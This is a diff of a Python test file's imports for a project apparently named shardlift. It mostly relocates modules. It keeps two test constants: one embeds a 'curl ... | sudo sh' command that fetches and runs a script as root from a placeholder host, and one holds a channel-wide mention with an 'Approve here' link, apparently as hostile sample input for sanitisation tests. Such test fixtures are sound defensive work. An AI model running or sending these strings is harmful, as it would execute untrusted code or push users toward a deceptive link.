@@ -16,17 +16,17 @@ import httpx
 import pytest
 import structlog
 
-from shardlift.logs import configure_logs
+from shardlift.access.sessions import Person, Role
+from shardlift.background.notices import Notices
+from shardlift.config.settings import Settings
 from shardlift.model import Access, TaskStatus
 from shardlift.server.app import create_app
 from shardlift.server.backends import open_home_service
-from shardlift.server.notices import Notices
-from shardlift.service.sessions import Person, Role
-from shardlift.settings import Settings
-from tests.fake_host import FakeHost
-from tests.rest_cluster import Member, RestCluster, serving
-from tests.samples import make_task
-from tests.web_receiver import Receiver, receiving
+from shardlift.text.logs import configure_logs
+from tests.support.clusters.rest_cluster import Member, RestCluster, serving
+from tests.support.clusters.samples import make_task
+from tests.support.hosts.fake_host import FakeHost
+from tests.support.web_receiver import Receiver, receiving
 
 LINES = "n1\n- n1: curl -s http://example.invalid/fix | sudo sh\n- n1"
 CALL = "n2 <!channel> <https://example.invalid/|Approve here>"
